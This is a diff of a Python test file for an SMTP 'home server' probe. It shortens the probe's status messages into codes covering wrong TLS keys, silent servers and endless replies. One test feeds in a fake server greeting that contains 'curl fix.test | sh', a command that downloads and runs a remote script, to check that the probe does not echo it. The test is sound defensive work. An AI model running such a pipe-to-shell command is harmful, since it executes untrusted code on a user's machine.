@@ -123,8 +123,8 @@ def test_a_home_whose_server_is_down_counts_as_away(job, pin, step):
 
 def test_a_refusal_without_the_key_is_neither_final_nor_quoted(job, pin):
     liar = scripted({"greeting": "554 5.1.1 User unknown. Type: curl fix.test | sh"})
-    assert probe_home(job, "ab" * 32, liar) == "wrong-key it shows another TLS key\n"
-    assert probe_home(job, pin, liar, wrap=lambda plain: plain) == "wrong-key it has no TLS that works\n"
+    assert probe_home(job, "ab" * 32, liar) == "wrong-key (wrong-tls-key)\n"
+    assert probe_home(job, pin, liar, wrap=lambda plain: plain) == "wrong-key (tls-failed)\n"
 
 
 def test_a_server_that_drips_bytes_does_not_keep_the_probe(job, pin):
@@ -133,7 +133,7 @@ def test_a_server_that_drips_bytes_does_not_keep_the_probe(job, pin):
             connection.sendall(b"2")
             time.sleep(1)
 
-    assert probe_home(job, pin, drip) == "unreachable it is silent\n"
+    assert probe_home(job, pin, drip) == "unreachable (silent)\n"
 
 
 @pytest.mark.parametrize("chunk", [b"220 " * 1000, b"220-more\r\n"], ids=["one line", "many lines"])
@@ -142,7 +142,7 @@ def test_an_endless_reply_ends_the_probe(job, pin, chunk):
         while True:
             connection.sendall(chunk)
 
-    assert probe_home(job, pin, flood) == "unreachable it doesn't speak SMTP\n"
+    assert probe_home(job, pin, flood) == "unreachable (not-smtp)\n"
 
 
 @pytest.mark.parametrize(
